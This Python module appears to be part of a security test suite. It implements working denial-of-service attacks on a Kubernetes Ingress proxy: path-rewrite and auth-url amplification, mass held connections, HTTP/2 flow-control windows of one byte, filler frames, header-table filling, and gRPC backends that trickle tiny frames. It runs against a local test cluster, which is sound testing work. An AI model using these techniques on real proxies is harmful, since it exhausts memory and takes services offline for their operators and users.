"""Attacks with requests to the proxy for Ingresses. Of the three nodes, the first that binds port 80 gets them."""

import ipaddress
import socket
import struct
import threading
import time

from attacker import MERGE_PATCH
from cluster import expect, run, until
from network import INGRESSES, SERVICES, SLICES, backend, ingress

# Endpoints may not have a loopback address.
BACKEND_ADDRESS = ipaddress.ip_address("10.9.9.9")
# Nearly the limit for one address, on a machine of this size.
CONNECTIONS = 750
DATA_FRAME, HEADERS_FRAME, SETTINGS_FRAME, UNKNOWN_FRAME = 0, 1, 4, 0x20
END_STREAM, END_HEADERS = 1, 4
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
# Requests to the host `a`, and a response, in HTTP/2's header compression.
GET, POST, STATUS_200 = b"\x82\x86\x84\x01\x01a", b"\x83\x86\x84\x01\x01a", b"\x88"


def start_backend(attacker, serve_connection, endpoints=1):
    """Starts the Service `web`. It calls `serve_connection` for each connection, in a thread of its own."""
    run("ip", "address", "replace", f"{BACKEND_ADDRESS}/16", "dev", "lo")
    server = socket.create_server(("", 0), backlog=4_000)

    def serve(connection):
        try:
            serve_connection(connection)
        except OSError:
            attacker.codes["closed by the proxy"] += 1

    def accept():
        while True:
            threading.Thread(target=serve, args=(server.accept()[0],), daemon=True).start()

    threading.Thread(target=accept, daemon=True).start()
    attacker.must("POST", SERVICES, {"metadata": {"name": "web"}, "spec": {"ports": [{"port": 1}]}})
    attacker.must("POST", SLICES, {"metadata": {"name": "web", "labels": {"kubernetes.io/service-name": "web"}}, "addressType": "IPv4",
                                   "ports": [{"port": server.getsockname()[1]}],
                                   "endpoints": [{"addresses": [str(BACKEND_ADDRESS + number)]} for number in range(endpoints)]})


def serve_backend(attacker, answer):
    """Starts a backend that answers each request with `answer`, or never if that is empty."""

    def serve(connection):
        while connection.recv(1 << 16):
            connection.sendall(answer)

    start_backend(attacker, serve)


def add_rule(attacker, host, path="/", **annotations):
    """Creates an Ingress, and waits until the proxy has its rule."""
    for name, pattern, given in [(host, path, annotations), (f"{host}-ready", "/", {"force_ssl_redirect": "true"})]:
        paths = [{"path": pattern, "pathType": "ImplementationSpecific", "backend": backend()}]
        given = {key.replace("_", "-"): value for key, value in given.items()}
        attacker.must("POST", INGRESSES, ingress(name, {"rules": [{"host": name, "http": {"paths": paths}}]}, given))
    until("the proxy has the rule", lambda: b" 308 " in send_request(f"{host}-ready").recv(100))


def send_request(host, path="/"):
    connection = socket.create_connection(("127.0.0.1", 80))
    connection.sendall(f"GET {path} HTTP/1.1\r\nHost: {host}\r\n\r\n".encode())
    return connection


def hold_requests(host, path, count=CONNECTIONS):
    connections = [send_request(host, path) for _ in range(count)]
    time.sleep(10)
    return connections


def rewrite_that_repeats_the_path(attacker):
    serve_backend(attacker, b"")
    # The proxy keeps the rewritten path while the authentication server is silent.
    add_rule(attacker, "a", "/(.*)", rewrite_target="$1" * 512, auth_url="http://web.default.svc:1/")
    hold_requests("a", "/" + "a" * 8_000)


def auth_url_that_leads_to_a_rewrite(attacker):
    serve_backend(attacker, b"")
    add_rule(attacker, "auth", "/(.*)", rewrite_target="$1" * 512)
    add_rule(attacker, "a", auth_url="http://auth/" + "$request_uri" * 80)
    hold_requests("a", "/" + "a" * 8_000, count=4)


def old_tables_of_waiting_requests(attacker):
    """The rules nearly fill their limit. Each of many requests arrives after another change, and waits for its backend."""
    serve_backend(attacker, b"")
    paths = [{"path": f"/{number}", "pathType": "Exact", "backend": backend()} for number in range(1_000)]
    for number in range(30):
        attacker.must("POST", INGRESSES, ingress(f"i{number}", {"rules": [{"host": f"h{number}", "http": {"paths": paths}}]}, {"upstream-vhost": "a" * 1_024}))
    add_rule(attacker, "a")
    waiting = []
    for number in range(40):
        waiting.append(send_request("a"))
        attacker.ask("PATCH", f"{INGRESSES}/a", ingress("a", {}, {"proxy-read-timeout": str(100 + number)}), MERGE_PATCH)
        time.sleep(1)


def frame(kind, flags, stream, payload):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


WINDOW_OF_ONE_BYTE = frame(SETTINGS_FRAME, 0, 0, struct.pack(">HI", 4, 1))
SETTINGS_RECEIVED = frame(SETTINGS_FRAME, 1, 0, b"")
# The receiver ignores this frame, but needs a new read buffer for it.
FILLER = frame(UNKNOWN_FRAME, 0, 0, bytes(16_000))


def own_address(number):
    """One address may have only a few HTTP/2 connections. With 16 addresses, an attack tests what each connection keeps."""
    return (f"127.0.1.{1 + number % 16}", 0)


def pile_up_http2_responses(attacker, answer):
    """Sends 128 requests on each of many connections that have a flow-control window of one byte, and reads nothing."""
    serve_backend(attacker, answer)
    add_rule(attacker, "a")
    requests = b"".join(frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 2 * number + 1, GET) for number in range(128))
    connections = []
    for number in range(600):
        connections.append(connection := socket.socket())
        connection.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1_024)
        connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 128)
        connection.bind(own_address(number))
        connection.connect(("127.0.0.1", 80))
        connection.sendall(PREFACE + WINDOW_OF_ONE_BYTE + requests)
        time.sleep(0.06)


def unread_http2_bodies(attacker):
    pile_up_http2_responses(attacker, b"HTTP/1.1 200 OK\r\nContent-Length: 50000\r\n\r\n" + b"a" * 50_000)


def unread_http2_headers(attacker):
    pile_up_http2_responses(attacker, b"HTTP/1.1 204 No Content\r\nX: " + b"~" * 50_000 + b"\r\n\r\n")


def serve_grpc_backend(attacker, pieces, endpoints=1):
    """Starts a backend that sends `pieces` after the first request of each connection, and takes no request body."""

    def serve(connection):
        reader = connection.makefile("rb")
        reader.read(len(PREFACE))
        connection.sendall(WINDOW_OF_ONE_BYTE + SETTINGS_RECEIVED)
        while head := reader.read(9):
            reader.read(int.from_bytes(head[:3], "big"))
            if head[3] == HEADERS_FRAME and int.from_bytes(head[5:], "big") == 1:
                for piece in pieces:
                    connection.sendall(piece)
                attacker.codes["responses"] += 1

    start_backend(attacker, serve, endpoints)
    add_rule(attacker, "a", backend_protocol="GRPC")


def hold_http2_connections(attacker, frames, count=CONNECTIONS, addresses=1):
    """Sends `frames` on as many connections as the proxy accepts, up to `count`."""
    connections = []
    for number in range(count):
        connection = socket.create_connection(("127.0.0.1", 80), source_address=own_address(number % addresses))
        try:
            connection.sendall(PREFACE + WINDOW_OF_ONE_BYTE)
            if connection.recv(100):
                connection.sendall(SETTINGS_RECEIVED + frames)
                connections.append(connection)
        except OSError:
            attacker.codes["closed by the proxy"] += 1
    attacker.codes["held"] = len(connections)
    expect(connections, "the proxy accepted no connection")
    time.sleep(3)
    return connections


def small_frames_from_a_grpc_backend(attacker):
    serve_grpc_backend(attacker, [frame(HEADERS_FRAME, END_HEADERS, 1, STATUS_200)] + [(frame(DATA_FRAME, 0, 1, b"a") + FILLER) * 100] * 1_300)
    _held = hold_http2_connections(attacker, frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 1, GET), count=1)
    until("the backend has sent all frames", lambda: attacker.codes["responses"])


def small_frames_for_a_slow_backend(attacker):
    serve_grpc_backend(attacker, [])
    hold_http2_connections(attacker, frame(HEADERS_FRAME, END_HEADERS, 1, POST) + (frame(DATA_FRAME, 0, 1, bytes(256)) + FILLER) * 500, count=480, addresses=16)
    expect(not attacker.codes["closed by the proxy"], "the node's memory became full")


# The header `:path: /`, with the order to keep it in the table for header compression. The table has room for 107 of them.
KEPT_PATH = b"\x44\x01/"


def header_tables_of_clients(attacker):
    """Each entry of a table keeps a read buffer."""
    serve_backend(attacker, b"")
    add_rule(attacker, "b")
    get = GET.replace(b"\x84", KEPT_PATH)
    hold_http2_connections(attacker, b"".join(frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 2 * number + 1, get) + FILLER * 2 for number in range(107)))


def header_tables_of_grpc_backends(attacker):
    """The same from many endpoints, in interim responses."""
    status_100 = b"\x08\x03100"
    serve_grpc_backend(attacker, [frame(HEADERS_FRAME, END_HEADERS, 1, status_100 + KEPT_PATH) + FILLER * 2] * 107, endpoints=CONNECTIONS)
    hold_requests("a", "/")
    expect(attacker.codes["responses"], "no backend could send its responses")
